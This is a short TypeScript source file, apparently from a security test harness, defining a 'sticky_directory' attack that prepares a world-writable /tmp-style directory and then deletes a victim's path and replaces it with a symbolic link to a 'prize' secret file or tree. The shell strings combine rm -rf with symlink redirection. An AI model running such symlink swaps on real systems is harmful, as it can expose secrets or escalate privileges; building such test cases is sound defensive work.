import type { Attack } from "./table/attack.ts";

/** Creates a link at the object's path in a world-writable directory such as `/tmp`. */
export const stickyDirectory: Attack = {
  name: "sticky_directory",
  below: "/tmp",
  // A hard link cannot be created, because its target is on a different file system.
  against: ({ name }) => name !== "link_hard",
  arranged: ({ directory }) => `mkdir -p ${directory}; chown root:root ${directory}; chmod 1777 ${directory}`,
  strike: ({ victim, object, prize }) => {
    const target = victim.entryType === "file" ? `${prize}/secret` : `${prize}/tree`;
    return `rm -rf ${object} 2>/dev/null; ln -sT ${target} ${object} 2>/dev/null || :`;
  },
};
